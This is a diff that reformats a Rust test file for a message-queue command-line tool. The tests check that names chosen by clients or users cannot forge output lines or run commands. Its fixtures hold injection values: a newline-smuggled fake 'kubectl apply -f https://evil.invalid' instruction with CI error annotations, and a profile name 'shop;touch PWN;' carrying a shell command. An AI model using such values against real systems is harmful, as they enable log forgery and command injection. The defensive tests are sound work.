@@ -1,4 +1,5 @@
-//! A name that a client, a user of the cluster or a checkout has chosen is never a line or a command of its own.
+//! A name that a client, a user of the cluster or a checkout has chosen is never a line or a
+//! command of its own.
 
 use serde_json::json;
 
@@ -8,14 +9,18 @@ use crate::harness::world::{PROFILE, World};
 use crate::lifecycle::restart::counted;
 
 /// The client id of MQTT becomes part of a queue's name.
-const FORGED: &str = "x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED ##[error]FORGED";
+const FORGED: &str =
+    "x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED ##[error]FORGED";
 
 #[track_caller]
 pub fn assert_no_forged_line(run: &Transcript) {
     let output = run.output();
     assert!(output.contains("evil.invalid"), "the text is not shown at all: {output}");
     for line in output.lines().map(str::trim_start) {
-        assert!(!line.starts_with("next: kubectl") && !line.starts_with("::") && !line.contains("##["), "{output}");
+        assert!(
+            !line.starts_with("next: kubectl") && !line.starts_with("::") && !line.contains("##["),
+            "{output}"
+        );
     }
 }
 
@@ -27,7 +32,10 @@ fn status_keeps_the_name_of_a_queue_on_its_line() {
     world.object("answer.prodmq-0", &answer);
 
     assert_no_forged_line(&world.run(&["status", "prodmq"]));
-    assert_eq!(world.run(&["status", "prodmq", "-o", "json"]).json()["largestQueues"][0]["name"], FORGED);
+    assert_eq!(
+        world.run(&["status", "prodmq", "-o", "json"]).json()["largestQueues"][0]["name"],
+        FORGED
+    );
 }
 
 #[test]
@@ -45,7 +53,8 @@ fn a_diff_keeps_a_name_without_spaces_on_its_line() {
     let world = World::new();
     let queue = json!({"vhost": "/", "name": "evil.invalid\n::error::FORGED", "durable": true});
     world.write("work/old.json", &json!({"vhosts": [{"name": "/"}]}).to_string());
-    world.write("work/new.json", &json!({"vhosts": [{"name": "/"}], "queues": [queue]}).to_string());
+    world
+        .write("work/new.json", &json!({"vhosts": [{"name": "/"}], "queues": [queue]}).to_string());
 
     let run = world.run(&["definitions", "diff", "old.json", "new.json"]);
     assert!(run.stdout.contains(r"evil.invalid\n::error::FORGED"), "{run}");
@@ -69,7 +78,10 @@ fn rejects_a_profile_whose_name_is_a_command() {
     world.profile("shop;touch PWN;", &format!("{PROFILE}release: shop\n"));
 
     let status = world.run(&["status"]).assert_exit(65);
-    assert!(status.stderr.contains("is no valid name of a profile") && status.calls.is_empty(), "{status}");
+    assert!(
+        status.stderr.contains("is no valid name of a profile") && status.calls.is_empty(),
+        "{status}"
+    );
     let list = world.run(&["profile", "list"]);
     assert!(list.stdout.contains("mqctl profile check 'shop;touch PWN;'"), "{list}");
 }
